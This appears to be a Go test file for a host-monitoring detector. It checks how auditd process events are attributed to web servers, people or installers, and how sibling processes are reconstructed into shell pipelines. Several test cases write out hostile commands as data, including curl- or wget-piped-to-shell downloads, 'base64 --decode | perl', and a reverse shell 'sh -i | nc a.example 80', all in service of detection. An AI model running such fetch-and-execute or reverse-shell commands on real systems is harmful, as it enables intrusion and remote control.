package process

import (
	"cmp"
	"path"
	"strconv"
	"strings"
	"testing"
	"time"

	"fengsui/capture/event"
)

// observeAudit passes lines of the form "key=value … : command" to a new tracker as audit events, and returns the last
// event. By default, root starts the command at second 0, without a session or a terminal.
func observeAudit(lines ...string) (e *event.Event) {
	var tracker Tracker
	for _, line := range lines {
		pairs, command, _ := strings.Cut(line, " : ")
		values := map[string]string{"uid": "0", "ses": strconv.FormatUint(noLogin, 10)}
		for pair := range strings.FieldsSeq(pairs) {
			name, value, _ := strings.Cut(pair, "=")
			values[name] = value
		}
		at := time.Duration(1e9+parseNumber(values["second"])) * time.Second
		e = &event.Event{Head: event.Head{Class: event.ClassLog, Kind: "auditd", Time: int64(at)}}
		e.Str(event.HostName, "web1")
		e.Str(event.EventCode, values["type"])
		e.Str(event.UserID, values["uid"])
		e.Uint(event.ProcessPid, parseNumber(values["pid"]))
		e.Uint(event.ProcessParentPid, parseNumber(values["ppid"]))
		e.Str(event.ProcessWorkingDirectory, values["cwd"])
		for _, name := range []string{"ses", "auid", "tty"} {
			e.Str(e.Name(name), values[name])
		}
		if command != "" {
			name, _, _ := strings.Cut(strings.TrimPrefix(command, "-"), " ")
			e.Str(event.LogsourceCategory, "process_creation")
			e.Str(event.ProcessExecutable, cmp.Or(values["exe"], path.Join("/usr/bin", name)))
			e.Str(event.ProcessCommandLine, command)
		}
		tracker.Observe(e)
	}
	return e
}

func TestOriginOfALinuxProcess(t *testing.T) {
	const (
		nginx    = "ppid=1 pid=100 : nginx"
		login    = "ses=3 auid=0 "
		terminal = login + "tty=pts0 "
	)
	for _, c := range []struct {
		name, want string
		lines      []string
	}{
		{"a server is idle for a day", "web_server", []string{nginx, "second=90000 ppid=100 pid=101 : id"}},
		{"the host has booted", "", []string{nginx, "second=9 type=SYSTEM_BOOT", "second=20 ppid=100 pid=101 : id"}},
		{"an event from before the boot is late", "web_server", []string{
			nginx, "second=9 type=SYSTEM_BOOT", "second=5 ppid=100 pid=101 : id",
		}},
		{"the ID is in another session", "person", []string{nginx, terminal + "ppid=100 pid=101 : id"}},
		{"a worker opens a session itself", "web_server", []string{
			nginx, login + "type=LOGIN uid=70", login + "uid=70 ppid=100 pid=101 : id",
		}},
		{"the ID has another account", "", []string{"uid=33 ppid=50 pid=100 : convert", "second=900 ppid=100 pid=101 : id"}},
		{"the kernel has passed the ID again", "", []string{
			nginx, "second=900 ppid=1 pid=98 : logrotate", "second=900 ppid=100 pid=101 : id",
		}},
		{"a program is named like init", "web_server", []string{
			nginx, "ppid=100 pid=101 exe=/tmp/init : init", "ppid=101 pid=102 : id",
		}},
		{"a worker runs the shell of BusyBox", "service", []string{"uid=82 ppid=50 pid=100 exe=/bin/busybox : sh -c id"}},
		{"a worker is among web pages", "web_server", []string{"uid=82 ppid=50 pid=100 cwd=/var/www/html : sh -c id"}},
		{"a container has a terminal", "web_server", []string{"uid=33 tty=pts0 ppid=50 pid=100 : sh -c id"}},
		{"an administrator enters it", "", []string{
			"uid=33 tty=pts1 ppid=50 pid=100 : bash", "uid=33 tty=pts1 ppid=100 pid=101 : id",
		}},
		{"Node.js was started by hand", "service", []string{
			terminal + "ppid=50 pid=100 : node app.js", terminal + "second=900 ppid=100 pid=900 : sh -c id",
		}},
		{"a container's runtime chooses the account", "", []string{
			"ppid=50 pid=100 : runc exec", "uid=33 ppid=100 pid=103 : sh -c id", "uid=33 ppid=103 pid=104 : id",
		}},
		{"sudo chooses the account", "person", []string{
			terminal + "ppid=50 pid=90 : nginx -t", terminal + "ppid=50 pid=100 : sudo -u www-data sh -c id",
			terminal + "second=9 uid=33 ppid=101 pid=102 : sh -c id",
		}},
		{"a server's account logs in", "", []string{"ses=3 auid=33 uid=33 ppid=50 pid=100 : bash -c id"}},
		{"a package's script forks a subshell", "installer", []string{
			"ppid=50 pid=100 : dpkg -i a", "ppid=100 pid=101 : sh postinst", "ppid=102 pid=103 : id",
		}},
	} {
		if got := observeAudit(c.lines...).Text(event.ProcessOrigin); got != c.want {
			t.Errorf("%s: got the origin %q, want %q", c.name, got, c.want)
		}
	}
}

func TestSiblingsFormAPipeline(t *testing.T) {
	const first, second = "ppid=50 pid=100 : ", "ppid=50 pid=101 : "
	for _, c := range []struct{ earlier, later, want string }{
		{first + "curl -s a.example", second + "sh", "curl -s a.example | sh"},
		{second + "python3 -", first + "wget -qO- a.example", "wget -qO- a.example | python3 -"},
		{first + "wget -O - a.example", second + "sudo -E bash -s x", "wget -O - a.example | sudo -E bash -s x"},
		{first + "curl a.example/?a;b", second + "sh", "curl 'a.example/?a;b' | sh"},
		{first + "base64 --decode", second + "perl", "base64 --decode | perl"},
		{first + "sh -i", second + "nc a.example 80", "sh -i | nc a.example 80"},
		{first + "curl -o a a.example", second + "sh", ""},
		{first + "wget a.example", second + "sh", ""},
		{first + "curl a.example", second + "python3 -mjson.tool", ""},
		{first + "curl a.example", second + "sh a.sh", ""},
		{first + "curl a.example", second + "-bash", ""},
		{first + "curl a.example", "second=5 " + second + "sh", ""},
		{first + "curl a.example", "ppid=51 pid=101 : sh", ""},
		{first + "sh", second + "curl a.example", ""},
	} {
		if got := observeAudit(c.earlier, c.later).Text(event.ProcessPipeline); got != c.want {
			t.Errorf("%q and %q: got %q, want %q", c.earlier, c.later, got, c.want)
		}
	}
}

func FuzzPipeline(f *testing.F) {
	f.Add("curl -s 'a.example", "sudo sh -s")
	f.Fuzz(func(t *testing.T, first, second string) {
		e := observeAudit("ppid=50 pid=100 : "+first, "ppid=50 pid=101 : "+second)
		if got := e.Text(event.ProcessPipeline); strings.Contains(got, "\n") {
			t.Errorf("got %q, want one line", got)
		}
	})
}
